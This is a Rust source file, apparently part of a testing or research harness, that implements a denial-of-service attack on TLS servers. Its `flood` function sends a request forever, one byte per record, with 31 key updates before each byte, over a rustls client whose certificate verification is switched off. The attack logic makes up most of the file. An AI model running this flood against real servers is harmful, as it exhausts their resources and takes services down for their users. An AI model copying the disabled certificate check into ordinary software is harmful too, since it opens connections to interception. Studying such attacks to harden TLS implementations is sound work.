//! Attacks on TLS itself, for which the attacker needs no key.

use std::{io::Write, sync::Arc};

use anyhow::{Result, ensure};
use rustls::{ClientConfig, ClientConnection, pki_types::ServerName};
use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::TcpStream,
};
use tokio_rustls::TlsConnector;

use crate::trusting::Trusting;

/// rustls allows this many key updates between two records of data.
pub const UPDATES_A_BYTE: usize = 31;
/// About this many bytes of requests are prepared, and then sent together.
const BYTES_A_WRITE: usize = 100;

fn config() -> Arc<ClientConfig> {
    let provider = Arc::new(rustls::crypto::aws_lc_rs::default_provider());
    let builder =
        ClientConfig::builder_with_provider(provider).with_safe_default_protocol_versions();
    let builder = builder.unwrap().dangerous().with_custom_certificate_verifier(Arc::new(Trusting));
    Arc::new(builder.with_no_client_auth())
}

fn server_name() -> ServerName<'static> {
    "127.0.0.1".try_into().unwrap()
}

pub fn client_hello() -> Vec<u8> {
    let mut bytes = Vec::new();
    ClientConnection::new(config(), server_name()).unwrap().write_tls(&mut bytes).unwrap();
    bytes
}

/// Sends `hello`, and then `request` for ever, one byte at a time with key updates before each.
pub async fn flood(address: &str, hello: &[u8], request: &[u8], on_begun: impl Fn()) -> Result<()> {
    let tcp = TcpStream::connect(address).await?;
    let mut stream = TlsConnector::from(config()).connect(server_name(), tcp).await?;
    stream.write_all(hello).await?;
    ensure!(stream.read(&mut [0; 64]).await? > 0);
    on_begun();
    let (mut tcp, mut tls) = stream.into_inner();
    loop {
        let mut records = Vec::new();
        for byte in request.repeat(BYTES_A_WRITE.div_ceil(request.len())) {
            for _ in 0..UPDATES_A_BYTE {
                tls.refresh_traffic_keys()?;
            }
            tls.writer().write_all(&[byte])?;
            while tls.wants_write() {
                tls.write_tls(&mut records)?;
            }
        }
        tcp.write_all(&records).await?;
        // Unread replies would get the connection dropped.
        let _ = tcp.try_read(&mut [0; 16 << 10]);
        tokio::task::yield_now().await;
    }
}
